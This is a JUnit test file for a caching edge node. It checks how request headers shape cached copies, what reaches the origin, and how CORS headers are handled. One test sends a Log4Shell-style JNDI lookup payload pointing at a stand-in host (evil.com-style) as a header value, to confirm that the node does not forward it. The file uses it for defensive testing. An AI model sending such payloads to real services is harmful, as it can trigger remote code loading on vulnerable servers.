package io.neurocache.neurod.sharing;

import static org.assertj.core.api.Assertions.assertThat;

import io.neurocache.edge.model.config.Routes;
import io.neurocache.edge.model.exchange.Purpose;
import io.neurocache.edge.testing.Call;
import io.neurocache.edge.testing.Conversation;
import io.neurocache.edge.testing.FakeOrigin;
import io.neurocache.edge.testing.VirtualEdge;
import io.neurocache.neurod.common.config.OriginsFile;
import java.io.IOException;
import java.net.http.HttpResponse;
import java.nio.file.Files;
import java.nio.file.Path;
import java.time.Duration;
import java.util.ArrayList;
import java.util.List;
import java.util.function.Function;
import org.junit.jupiter.api.AfterEach;
import org.junit.jupiter.api.BeforeEach;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.io.TempDir;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.CsvSource;
import org.junit.jupiter.params.provider.ValueSource;
import org.shredzone.acme4j.toolbox.JSON;

/** Tests the request headers of apps, API clients, players and other sites' pages. */
class ClientHeadersTest {
    private static final String ALLOW = "Access-Control-Allow-Origin";
    private static final String SHOP = "https://shop.example";
    private static final String STATED = "Cache-Control: public, max-age=60";
    private static final String GUESSED = "Last-Modified: Mon, 01 Jan 2001 00:00:00 GMT";
    private static final String JSON = "application/json";
    private static final String ID = "3a991dc8-2fd4-434d-8382-0141d13913e7";

    @TempDir Path folder;
    private volatile Function<Conversation.Request, String> answer = _ -> ok(STATED, "");
    private final FakeOrigin origin =
            FakeOrigin.inMemory(
                    FakeOrigin.each((request, with) -> {
                        with.pause(Duration.ofMillis(10));
                        String response = answer.apply(request);
                        int last = response.length() - 1;
                        with.send(response.substring(0, last));
                        with.pause(Duration.ofMillis(100));
                        with.send(response.substring(last));
                    }));
    private VirtualEdge rig;

    @BeforeEach
    void start() throws Exception {
        rig = VirtualEdge.start(folder, site(""));
    }

    @AfterEach
    void stop() throws IOException {
        try (origin) {
            // A range can be answered before the origin has sent its last byte.
            rig.pass(Duration.ofSeconds(1));
            rig.close();
        }
    }

    private Routes site(String keys) throws Exception {
        String text =
                "sites: [{ hosts: '*', origin: '%s', check-hits: off, %s }]"
                        .formatted(origin.address(), keys);
        return OriginsFile.read(Files.writeString(folder.resolve("origins.yaml"), text)).routes();
    }

    private static String ok(String headers, String body) {
        return FakeOrigin.lines(
                "HTTP/1.1 200 OK", headers, "Content-Length: " + body.length(), "", body);
    }

    /** Makes the origin send a CORS header only to {@link #SHOP}, and never send Vary. */
    private void allowShop(String headers, String allowed) {
        answer =
                request ->
                        ok(
                                headers
                                        + (SHOP.equals(request.field("Origin"))
                                                ? "\r\n" + ALLOW + ": " + allowed
                                                : ""),
                                "font");
    }

    private String allowed(String path, String site) throws IOException {
        return rig.get(path, "Origin", site).headers().firstValue(ALLOW).orElse("");
    }

    private void refresh(String path) {
        rig.edge().refresher().refresh(self() + path, "", Purpose.PREFETCH, _ -> {});
        rig.pass(Duration.ofSeconds(1));
    }

    private String self() {
        return "http://" + origin.requests().getFirst().field("X-Forwarded-Host");
    }

    @ParameterizedTest
    @CsvSource({
        "Content-Type, application/json; charset=utf-8",
        "Content-Language, de",
        "Apollo-Require-Preflight, true",
        "X-APOLLO-OPERATION-NAME, Products",
        "x-graphql-yoga-csrf, 1",
        "Origin, https://shop.example",
        "Origin, capacitor://localhost",
        "Origin, null"
    })
    void aKeyedHeaderReachesTheOriginAndSelectsTheCopy(String name, String value)
            throws IOException {
        answer =
                request ->
                        ok(
                                request.target().startsWith("/guessed") ? GUESSED : STATED,
                                "got "
                                        + request.field(name)
                                        + (request.field(name) == null ? "" : "!"));
        for (String path : List.of("/stated", "/guessed", "/a.js")) {
            rig.visitTwice(path + "?plain");
            rig.visitTwice(path + "?keyed", name, value);
            int before = origin.requests().size();
            for (String query : List.of("?plain", "?keyed", "?plain", "?keyed")) {
                assertThat(rig.get(path + query, name, value).body())
                        .isEqualTo("got " + value + "!");
                assertThat(rig.get(path + query).body()).isEqualTo("got null");
            }
            assertThat(origin.requests()).as(path).hasSize(before + 2);
        }
    }

    @ParameterizedTest
    @ValueSource(
            strings = {
                "Content-Type",
                "X-Apollo-Operation-Name",
                "Apollo-Require-Preflight",
                "GraphQL-Preflight"
            })
    void anUnusualValueCannotShapeThePlainCopy(String name) throws IOException {
        answer = request -> ok(STATED, "got " + request.field(name));
        rig.get("/long", name, "a ".repeat(100) + "a", name, "b ".repeat(100) + "b");
        assertThat(rig.get("/long").body()).as("after two long lines").isEqualTo("got null");
        rig.get("/odd", name, "<a>");
        assertThat(rig.get("/odd").body()).isEqualTo("got null");
    }

    @Test
    void anUploadedPageAnswersARequestForAFragment() throws IOException {
        rig.send("PUT", "/cache/part", "uploaded", "Content-Type", "text/html");
        assertThat(rig.get("/cache/part").body()).isEqualTo("uploaded");
        assertThat(rig.get("/cache/part", "HX-Request", "true").body())
                .as("for htmx")
                .isEqualTo("uploaded");
    }

    @Test
    void anOddLineCannotHideASecondContentType() throws IOException {
        answer = request -> ok(STATED, "got " + request.field("Content-Type"));
        assertThat(rig.get("/p", "Content-Type", "%{x}", "Content-Type", "a/b").body())
                .isEqualTo("got a/b");
        assertThat(rig.get("/p").body()).isEqualTo("got null");
    }

    @ParameterizedTest
    @ValueSource(strings = {"Origin", "Content-Type"})
    void theNodeSendsNoExploitInItsOwnName(String name) throws IOException {
        answer = _ -> ok(GUESSED, "");
        rig.get("/a.js");
        rig.get("/a.js", name, "${jndi:ldap://evil.example}");
        assertThat(origin.requests().get(1).field("User-Agent")).contains("NeuroCache");
        assertThat(origin.requests().get(1).field(name)).isNull();
    }

    @Test
    void inventedValuesCannotDisplaceThePlainCopy() throws IOException {
        rig.get("/p");
        for (int i = 0; i < 40; i++) {
            rig.get("/p", "Content-Type", "a/b" + i);
        }
        rig.get("/p");
        assertThat(origin.requests()).hasSize(41);
    }

    @Test
    void aPurgedCopyIsDroppedRatherThanMovedDuringASweep() throws IOException {
        rig.get("/p");
        rig.holdWorkers("edge-sweep");
        rig.send("POST", "/purge", "{\"all\":true}");
        rig.get("/p", "Content-Type", JSON);
        rig.settle();
        long before = rig.edge().counters().foundPurged.sum();
        rig.get("/p");
        assertThat(rig.edge().counters().foundPurged.sum()).isEqualTo(before);
        assertThat(origin.requests()).hasSize(3);
        rig.releaseWorkers();
    }

    @Test
    void theNodesOwnRequestsGetDataFromAnApi() throws IOException {
        answer =
                request ->
                        JSON.equals(request.field("Content-Type"))
                                        && !String.valueOf(request.field("Accept")).contains("html")
                                ? ok(
                                        STATED
                                                + ", stale-while-revalidate=600\r\nContent-Type: "
                                                + JSON,
                                        "data " + origin.requests().size())
                                : ok(STATED, "console");
        rig.visitTwice("/graphql", "Content-Type", JSON, "Cookie", "session=1");
        rig.pass(Duration.ofSeconds(61));
        assertThat(rig.get("/graphql", "Content-Type", JSON).body()).isEqualTo("data 2");
        rig.pass(Duration.ofSeconds(58));
        assertThat(rig.get("/graphql", "Content-Type", JSON).body()).isEqualTo("data 3");
        refresh("/graphql");
        assertThat(rig.get("/graphql", "Content-Type", JSON).body()).isEqualTo("data 4");
    }

    @ParameterizedTest
    @ValueSource(strings = {"*", SHOP})
    void otherRequestsAndPrefetchesCannotTakeCorsAway(String allowed) throws IOException {
        allowShop(STATED + ", stale-while-revalidate=600", allowed);
        for (int round = 0; round < 4; round++) {
            rig.get("/a.woff2");
            allowed("/a.woff2", "https://other.example");
            rig.pass(Duration.ofSeconds(1));
            assertThat(allowed("/a.woff2", SHOP)).isEqualTo(allowed);
            rig.pass(Duration.ofSeconds(61));
            if (round % 2 == 0) {
                refresh("/a.woff2");
            }
        }
    }

    @Test
    void browsersShareAFetchWhileACrawlerIsStillDownloading() throws IOException {
        answer = _ -> ok(STATED, "x".repeat(1_100_000));
        List<Call> calls = new ArrayList<>(List.of(rig.begin("/p")));
        for (int i = 0; i < 4; i++) {
            calls.add(rig.begin("GET", "/p", "", "Origin", SHOP));
        }
        rig.pass(Duration.ofMillis(50));
        assertThat(origin.requests()).as("during the first download").hasSize(2);
        for (Call call : calls) {
            assertThat(call.get().body()).hasSize(1_100_000);
        }
        assertThat(origin.requests()).hasSize(2);
    }

    @Test
    void aCopyForAnyOriginServesAllSites() throws IOException {
        allowShop(STATED, "*");
        for (String path : List.of("/alone", "/listed")) {
            rig.get("/listed", "Content-Type", JSON);
            assertThat(allowed(path, SHOP)).isEqualTo("*");
            assertThat(allowed(path, "https://other.example")).isEqualTo("*");
            rig.get(path);
        }
        assertThat(origin.requests()).hasSize(3);
    }

    @Test
    void theSitesOwnOriginCostsNoHit() throws IOException {
        rig.get("/a.js");
        rig.get("/a.js", "Origin", self());
        assertThat(origin.requests()).hasSize(1);
        rig.get("/a.js", "Origin", self().replace("http:", "https:"));
        assertThat(origin.requests()).hasSize(2);
    }

    @Test
    void allSitesShareACopyIfTheRouteSetsTheCorsHeader() throws Exception {
        rig.edge().activate(site("headers: { " + ALLOW + ": '*' }"));
        assertThat(allowed("/p", SHOP)).isEqualTo("*");
        assertThat(allowed("/p", "https://other.example")).isEqualTo("*");
        assertThat(origin.requests()).hasSize(1);
        assertThat(origin.requests().getFirst().field("Origin")).isEqualTo(SHOP);
    }

    @Test
    void aPreflightReachesTheOriginAndLeavesTheCopyAlone() throws IOException {
        allowShop(STATED, SHOP);
        allowed("/p", SHOP);
        HttpResponse<String> response =
                rig.send(
                        "OPTIONS",
                        "/p",
                        "",
                        "Origin",
                        SHOP,
                        "Access-Control-Request-Headers",
                        "range");
        assertThat(response.headers().firstValue(ALLOW)).contains(SHOP);
        allowed("/p", SHOP);
        assertThat(origin.requests().getLast().field("Access-Control-Request-Headers"))
                .isEqualTo("range");
    }

    @ParameterizedTest
    @CsvSource({
        "max-age=60, Range, bytes=1-2, 206",
        "max-age=60, Range, bytes=9-, 416",
        "max-age=60, If-None-Match, *, 304",
        "private, Range, bytes=9-, 416",
        "private, If-Match, \"x\", 412"
    })
    void responsesThatTheNodeDerivesKeepTheCorsHeader(
            String directive, String name, String value, int status) throws IOException {
        allowShop("Cache-Control: " + directive, SHOP);
        HttpResponse<String> response = rig.get("/p", "Origin", SHOP, name, value);
        assertThat(response.statusCode()).isEqualTo(status);
        assertThat(response.headers().firstValue(ALLOW)).contains(SHOP);
    }

    @ParameterizedTest
    @ValueSource(
            strings = {
                "CMCD-Session",
                "CMCD-Request",
                "X-Playback-Session-Id",
                "X-APOLLO-OPERATION-ID",
                "apollographql-client-version",
                "x-datadog-tags",
                "newrelic",
                "uber-trace-id",
                "elastic-apm-traceparent",
                "Request-Id",
                "Request-Context",
                "amz-sdk-invocation-id",
                "x-amz-user-agent",
                "x-ms-client-request-id",
                "x-goog-api-client",
                "X-NuGet-Session-Id",
                "X-App-Version"
            })
    void aDiagnosticHeaderReachesTheOriginAndCostsNoHit(String name) throws IOException {
        answer = _ -> ok("Cache-Control: max-age=60", "");
        rig.get("/p", name, ID);
        rig.get("/p", name, ID + "0");
        assertThat(origin.requests()).hasSize(1);
        assertThat(origin.requests().getFirst().field(name)).isEqualTo(ID);
    }

    @ParameterizedTest
    @ValueSource(
            strings = {
                "X-Device-Id",
                "X-Auth-Request-Id",
                "X-Amz-Security-Token",
                "X-Goog-Api-Key",
                "X-Request-Id-Token"
            })
    void aHeaderThatMayIdentifyAPersonIsACredential(String name) throws IOException {
        answer = request -> ok(STATED, "for " + request.field(name));
        rig.get("/p", name, ID, "Content-Type", JSON);
        assertThat(rig.get("/p", "Content-Type", JSON).body()).isEqualTo("for null");
    }

    @Test
    void theNameOfAnAndroidAppIsRemovedUnlessItIsInTheKey() throws Exception {
        String name = "X-Requested-With";
        answer = request -> ok(STATED, "for " + request.field(name));
        rig.get("/p", name, "com.instagram.android");
        assertThat(rig.get("/p").body()).isEqualTo("for null");
        assertThat(origin.requests()).hasSize(1);
        rig.edge().activate(site("key-headers: [X-Requested-With]"));
        assertThat(rig.get("/q", name, "com.shop").body()).isEqualTo("for com.shop");
    }
}
